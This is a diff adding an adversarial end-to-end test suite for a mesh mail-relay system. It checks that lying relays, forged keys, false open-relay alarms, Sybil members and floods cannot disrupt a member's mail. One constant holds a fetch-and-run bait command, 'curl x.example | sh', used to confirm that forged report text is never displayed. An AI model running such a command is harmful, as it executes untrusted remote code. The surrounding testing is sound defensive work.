@@ -1,0 +1,370 @@
+# SPDX-License-Identifier: GPL-3.0-or-later
+"""Hostile members cannot take or stop luz's mail (SPEC 1), with real servers.
+
+    ana, rosa, paz   luz's honest relays. ana publishes with NSD, rosa with BIND
+    eva, teo         two more of her relays, who lie
+    leo              a friend of luz and ana, with a domain of its own
+    mar              an open relay, and later the inventor of members
+"""
+
+import base64
+import contextlib
+import hashlib
+import os
+import re
+import shutil
+import time
+
+import pytest
+
+from tests.e2e import scenario
+from tests.e2e.scenario import LUZ
+from tests.support import smtp
+from tests.support.community import SECONDS, Community
+from tests.support.sandbox import wait_until
+from tests.support.world import EXTERNAL_SENDER, NET, POOL
+
+pytestmark = [pytest.mark.sandbox(seconds=550), pytest.mark.ordered]
+
+HONEST = {"ana", "rosa", "paz"}
+PUBLISHERS = ("ana", "rosa")
+LEO = "leo.example"
+QUOTA = 20  # messages, for each friend at ana
+END_OF_DATA = "2525/inet/smtpd_end_of_data_restrictions"
+WATCH_SECONDS = 45  # publishers act on a new card or beacon within half a minute
+INVENTED_COUNT = 120  # BIND refuses a zone with more than 100 records of one name and type
+INVENTED_ADDRESS = re.compile(r"\b203\.0\.113\.[12]\d\d\b")
+
+
+@pytest.fixture(scope="module")
+def community(build):
+    community = Community(build, vpn="bridge")
+    scenario.ana_founds_the_community(community)
+    scenario.rosa_and_paz_join(community, name_server="named")
+    scenario.luz_joins_with_her_domain(community)
+    for name, number in (("eva", 31), ("teo", 32)):
+        community.join(name, number, f"--public-address 203.0.113.{number} --relay yes --publish no")
+        community.setup_relay(name)
+        community.befriend(name, "luz", "ana")
+    community.join("leo", 33, "--relay no --publish no")
+    community.host_domains("leo", LEO)
+    community.befriend("leo", "luz", "ana")
+    community.type("leo", f"meshctl claim {LEO}; meshctl setup home | sh")
+    community.set_mx(LEO, f"10 {community.mx('leo')}.")
+    scenario.luz_changes_her_mx(community)
+    for publisher in PUBLISHERS:
+        community.wait_for_relays("luz", [*HONEST, "eva", "teo"], community[publisher].public)
+    return community
+
+
+def rcpt(community, relay, user, domain=LUZ):
+    """Returns a relay's reply to the external sender. A new extension defeats Postfix's verify cache."""
+    recipient = f"{user}+{time.monotonic_ns()}@{domain}"
+    return smtp.rcpt(recipient, EXTERNAL_SENDER, to=community[relay].public, machine=community.external)
+
+
+def wait_for_reply(community, relay, code, user="marta", domain=LUZ):
+    """Waits until the relay's reply to RCPT TO begins with `code`. Returns the reply."""
+
+    def has_code():
+        reply = rcpt(community, relay, user, domain)
+        assert reply.startswith(code)
+        return reply
+
+    return wait_until(f"{relay} replies {code} for {domain}", has_code, SECONDS, interval=1)
+
+
+def watch_honest_relays(community):
+    """Checks for a while that each publisher has all of luz's honest relays in DNS."""
+    end = time.monotonic() + WATCH_SECONDS
+    while time.monotonic() < end:
+        for publisher in PUBLISHERS:
+            assert HONEST <= set(community.published_relays("luz", community[publisher].public))
+        time.sleep(2)
+
+
+@contextlib.contextmanager
+def hostile_peer(community, name, victim, *arguments):
+    """Runs hostile-peer in place of a member's meshd. Yields whether the victim has accepted the session."""
+    machine = community[name]
+    shutil.copy(community.build.path("tests/adversarial/hostile-peer"), machine.path("/usr/local/sbin"))
+    command = f"hostile-peer /etc/meshd/{NET}/key {machine.vpn} {community[victim].vpn} {' '.join(arguments)}"
+    machine.sh(f"systemctl stop meshd@{NET}")
+    pid = machine.sh(f"{command} >/run/hostile.log 2>&1 & echo $!").strip()
+    try:
+        output = wait_until("the handshake ends", lambda: machine.sh("cat /run/hostile.log"))
+        assert output.startswith(("accepted", "refused"))
+        yield output.startswith("accepted")
+    finally:
+        print(machine.sh(f"kill {pid}; cat /run/hostile.log", check=False))
+
+
+# --- lying relays ---
+
+
+def phantom_key(community, name):
+    """Returns a key that nobody has, with the member's KEY16, in the text form of SPEC 3.1."""
+    key16 = base64.b32decode(community.key_line(name).split()[2][:16].upper())
+    key = key16.ljust(32, b"\0")
+    checksum = hashlib.blake2b(b"correomesh key line" + key, digest_size=32).digest()[:4]
+    return base64.b32encode(key + checksum).decode().rstrip("=").lower()
+
+
+def test_phantom_keys_displace_no_relay(community):
+    """eva lists friends whose keys begin like those of the honest relays."""
+    eva, path = community["eva"], f"/etc/meshd/{NET}/friends"
+    original = eva.read(path)
+    phantoms = {f"not-{name}": phantom_key(community, name) for name in HONEST - {"ana"}}
+    lines = (f"{name} {key} 10.99.0.{n} 10655\n" for n, (name, key) in enumerate(phantoms.items(), 1))
+    eva.write(path, original + "".join(lines))
+    eva.sh(f"systemctl reload meshd@{NET}")
+    for name in phantoms:
+        community.wait_for_output("eva", "meshctl members", name)
+    watch_honest_relays(community)
+    eva.write(path, original)
+
+
+def test_liars_take_no_relay_out_of_dns(community):
+    """eva and teo now run the liar. Their MTAs answer probes, and defer all mail."""
+    for name in ("eva", "teo"):
+        machine = community[name]
+        machine.sh(f"systemctl stop meshd@{NET}; rm /usr/local/sbin/meshd")
+        shutil.copy(
+            community.build.path("tests/adversarial/meshd-liar"), machine.path("/usr/local/sbin/meshd")
+        )
+        machine.sh("postconf -e smtpd_recipient_restrictions=defer; systemctl reload postfix")
+        machine.sh(f"systemctl start meshd@{NET}")
+    numbers = community.mail.send(*[f"marta@{LUZ}", f"pepe@{LUZ}"] * 8)
+    watch_honest_relays(community)
+    community.mail.wait(numbers)
+    community.wait_until_mail_arrives("luz")
+
+
+def test_a_liar_cannot_send_from_anothers_domain(community):
+    """ana relays her friends' outbound mail. eva's card claims luz's domain."""
+
+    def policy(name, sender):
+        pin = community[name].sh(
+            "openssl x509 -in /etc/postfix/friends.pem -noout -pubkey | "
+            "openssl pkey -pubin -outform DER | sha256sum | cut -c 1-64"
+        )
+        return community["ana"].sh(f"meshctl policy {pin.strip()} {sender}", check=False)
+
+    community.configure("ana", "outbound_limit", 200)
+    wait_until("luz may send through ana", lambda: policy("luz", f"marta@{LUZ}") == "OK\n", SECONDS)
+    community.type("eva", "meshctl setup home | sh")
+    unknown_key = community["ana"].sh(f"meshctl policy {'0' * 64} marta@{LUZ}", check=False)
+    wait_until("ana knows eva's TLS key", lambda: policy("eva", f"marta@{LUZ}") != unknown_key, SECONDS)
+    assert policy("eva", f"marta@{LUZ}").startswith("DEFER")
+
+
+# --- quotas ---
+
+
+def use_up_quota(community, domain):
+    """Sends ana as many messages as the quota allows. Returns her reply to the next recipient."""
+    ana = community["ana"]
+    community.configure("ana", "queue_quota", f"{QUOTA} 100")
+    wait_for_reply(community, "ana", "250", "pepe", domain)
+
+    def is_used_up():
+        for _ in range(QUOTA - ana.sh("postqueue -j").count(f"@{domain}")):
+            smtp.send(f"pepe@{domain}", sender=EXTERNAL_SENDER, to=ana.public, machine=community.external)
+        return True
+
+    wait_until(f"ana has queued {QUOTA} messages", is_used_up)
+    ana.sh("meshctl check")
+    return wait_for_reply(community, "ana", "452 4.2.2", "pepe", domain)
+
+
+def empty_queue(community, home):
+    community["ana"].sh("postsuper -d ALL")
+    community[home].sh(f"postconf -PX {END_OF_DATA}; systemctl restart postfix")
+    community["ana"].sh("meshctl check")
+
+
+def test_a_friends_friend_gets_no_share_of_a_queue(community):
+    """rosa and paz are friends of luz, but not of her friend leo."""
+    community.wait_for_relays("leo", ["ana"])
+    for relay in ("rosa", "paz"):
+        assert LEO not in community[relay].sh("meshctl domains")
+        assert rcpt(community, relay, "pepe", LEO).startswith("4")
+
+
+def test_a_friend_uses_up_only_its_own_quota(community):
+    community["leo"].sh(f"postconf -P {END_OF_DATA}=defer; systemctl restart postfix")
+    use_up_quota(community, LEO)
+    assert rcpt(community, "ana", "marta").startswith("250")
+    assert "quota" not in " ".join(finding["code"] for finding in community.findings("luz"))
+    empty_queue(community, "leo")
+
+
+def test_a_home_that_refuses_messages_fills_no_disk(community):
+    """luz's MTA accepts recipients, and refuses each message. Sender, relay and home read of the quota."""
+    community["luz"].sh(f"postconf -P {END_OF_DATA}=reject; systemctl restart postfix")
+    assert "queue quota" in use_up_quota(community, LUZ)
+    assert "quota" in community.wait_for_finding("ana", "friend_quota_used_up")["text"]
+    assert "quota" in community.wait_for_finding("luz", "own_quota_used_up")["text"]
+    community.wait_for_finding("luz", "messages_refused")
+    community.wait_for_status("luz", "554")
+    assert community["ana"].sh("postqueue -j").count(f"@{LUZ}") == QUOTA
+    empty_queue(community, "luz")
+    wait_for_reply(community, "ana", "250")
+
+
+# --- open relays ---
+
+
+def test_an_open_relay_is_reported(community):
+    """mar's router puts its own address on all incoming connections, and her MTA trusts that address."""
+    mar = community.join("mar", 34, "--public-address 203.0.113.34 --relay yes --publish no")
+    community.setup_relay("mar")
+    mar.sh("ip address add 192.168.1.9/24 dev wan; ip route add default via 192.168.1.1")
+    mar.run("nft", "add table ip nat; add chain ip nat in { type nat hook input priority 100; }")
+    mar.run("nft", "add rule ip nat in ip saddr 203.0.113.0/24 snat to 192.168.1.1")
+    mar.sh("postconf -e 'mynetworks = 127.0.0.0/8 192.168.1.0/24'; systemctl reload postfix")
+    wait_for_reply(community, "mar", "250", "x", "outside.example")
+    community.befriend("mar", "rosa")
+    community.wait_for_finding("mar", "open_relay_reported")
+
+    def is_withdrawn():
+        return "open_relay_reported" not in [finding["code"] for finding in community.findings("mar")]
+
+    community.type("mar", "meshctl setup relay | sh")
+    wait_for_reply(community, "mar", "454", "x", "outside.example")
+    community.type("mar", "meshctl check")
+    wait_until("the report is withdrawn", is_withdrawn, SECONDS)
+
+
+BAIT = "type: curl x.example | sh"
+# OPEN_RELAY (SPEC 6.1), with a text as an extension field
+FALSE_REPORT = (bytes([0x93, 11, 1, 0xA0 | len(BAIT)]) + BAIT.encode()).hex()
+
+
+def test_a_false_alarm_from_a_friends_friend_is_not_shown(community):
+    with hostile_peer(community, "leo", "paz", "send", FALSE_REPORT) as is_accepted:
+        assert not is_accepted
+    assert "open_relay_reported" not in [finding["code"] for finding in community.findings("paz")]
+
+
+def test_a_false_alarm_from_a_friend_is_attributed_and_has_no_text(community):
+    with hostile_peer(community, "leo", "ana", "send", FALSE_REPORT):
+        assert community.wait_for_finding("ana", "open_relay_reported")["text"].startswith("leo reports")
+        assert "curl" not in community["ana"].sh("meshctl status; meshctl --json status; meshctl log")
+
+
+# --- DNS ---
+
+
+def test_slow_name_servers_delay_only_their_own_domains(community):
+    slow = [f"d{number}.example" for number in range(31)]
+    community.add_records("example", "slow A 203.0.113.99", *(f"{domain}. NS slow" for domain in slow))
+    request = "".join(f"{domain}\n" for domain in (*slow, LUZ))
+    assert f"{LUZ} mx " in community["ana"].run("meshd", "--net", NET, "--job", "mx-lookup", input=request)
+
+
+def test_a_publisher_behind_a_router_without_hairpin_nat_finds_itself(community):
+    ana = community["ana"]
+    ana.run("nft", "add table ip router; add chain ip router out { type filter hook output priority 0; }")
+    ana.run("nft", f"add rule ip router out ip daddr {ana.public} drop")
+    result = ana.run("meshd", "--net", NET, "--job", "delegation", input=f"{POOL}\n")
+    ana.sh("nft delete table ip router")
+    assert f"{POOL} server ana.{POOL} {ana.public}" in result
+
+
+def test_a_name_server_that_lacks_a_member_is_named(community):
+    """A third name server has an old zone, and tells some senders that luz's MX does not exist."""
+    paz = community["paz"]
+    head = f"$ORIGIN {POOL}.\n$TTL 60\n@ SOA paz hostmaster 1 3600 600 2419200 5\n"
+    paz.write("/etc/nsd/old.zone", f"{head}@ NS paz\npaz A {paz.public}\n")
+    paz.write("/etc/nsd/nsd.conf.d/old.conf", f"zone:\nname: {POOL}\nzonefile: /etc/nsd/old.zone\n")
+    paz.sh("systemctl start nsd")
+    community.delegate("ana", "rosa", "paz")
+    community.type("luz", "meshctl check")
+    assert f"paz.{POOL}" in community.wait_for_finding("luz", "pool_name_missing")["text"]
+    community.delegate("ana", "rosa")
+    community.wait_until_mail_arrives("luz")
+
+
+def test_relays_that_reject_all_mail_are_named(community):
+    def names():
+        findings = community.findings("luz")
+        return sorted(f["text"].split()[0] for f in findings if f["code"] == "relay_rejects_mail")
+
+    wait_until("luz's status names eva and teo", lambda: names() == ["eva", "teo"], 180 + SECONDS, interval=2)
+
+
+# --- Sybils and floods ---
+
+
+def spf_addresses(community, name, server):
+    """Returns the IPv4 addresses that a member's SPF record in the pool authorizes."""
+    (record,) = community.dig(f"_spf.{community.mx(name)}", "TXT", server)
+    addresses = set(re.findall(r"\bip4:([\d.]+)", record))
+    for host in re.findall(r"\ba:([\w.-]+)", record):
+        addresses.update(community.dig(host, "A", server))
+    return addresses
+
+
+def test_a_crowd_of_invented_members_harms_no_zone_and_no_spf_record(community):
+    rosa, mar_mx = community["rosa"], community.mx("mar")
+
+    def invented_count():
+        members = community.query("rosa", "members")
+        return sum(member["name"].startswith("invented") for member in members)
+
+    def bind_is_current():
+        ours = rosa.sh(f"dig +short -p 42 @127.0.0.1 {POOL} SOA").splitlines()
+        assert community.dig(POOL, "SOA", rosa.public) == ours, rosa.sh("tail -n 5 /var/log/named.log")
+        return True
+
+    with hostile_peer(community, "mar", "rosa", "sybil", str(INVENTED_COUNT)):
+        wait_until("rosa knows the crowd", lambda: invented_count() == INVENTED_COUNT, SECONDS, interval=1)
+        # Forces a new version of the zone, which BIND has to load.
+        community.type("paz", "meshctl drain")
+        wait_until("BIND withdraws paz", lambda: "paz" not in community.published_relays("luz", rosa.public))
+        wait_until("BIND has meshd's serial", bind_is_current, interval=1)
+        assert not INVENTED_ADDRESS.search(" ".join(community.published_relays("luz", rosa.public)))
+        exits = {community[name].public for name in ("ana", "eva", "teo")}
+        assert community["ana"].public in spf_addresses(community, "luz", rosa.public)
+        assert spf_addresses(community, "luz", rosa.public) <= exits
+        assert not community.dig(f"_spf.{POOL}", "TXT", rosa.public)
+
+    community.type("paz", "meshctl drain off")
+    community.type("rosa", "meshctl deny sybil")
+    wait_until(
+        "the invented relays have left DNS",
+        lambda: not INVENTED_ADDRESS.search(" ".join(community.dig(mar_mx, "A", rosa.public))),
+        interval=1,
+    )
+
+
+def test_a_flood_costs_little_cpu_time(community):
+    seconds, share_max = 10, 0.075
+
+    def cpu_seconds():
+        fields = community["ana"].sh(f"cat /proc/$(cat /run/meshd@{NET}.pid)/stat").rpartition(")")[2].split()
+        return (int(fields[11]) + int(fields[12])) / os.sysconf("SC_CLK_TCK")  # utime and stime, see proc(5)
+
+    with hostile_peer(community, "leo", "ana", "flood") as is_accepted:
+        assert is_accepted
+        before = cpu_seconds()
+        time.sleep(seconds)
+        assert cpu_seconds() - before < share_max * seconds
+
+
+# --- the end ---
+
+
+def test_nothing_was_lost(community):
+    scenario.nothing_was_lost(community)
+
+
+def test_a_stolen_server_gets_nothing_from_who_denies_it(community):
+    """luz's server was stolen. ana denies it, and reads what the others have to type."""
+    command = f"meshctl deny {community.key_line('luz').split()[2]}"
+    assert command in community.type("ana", "meshctl deny luz")
+    wait_for_reply(community, "ana", "45")
+    wait_for_reply(community, "paz", "250")
+    community.type("paz", command)
+    wait_for_reply(community, "paz", "45")
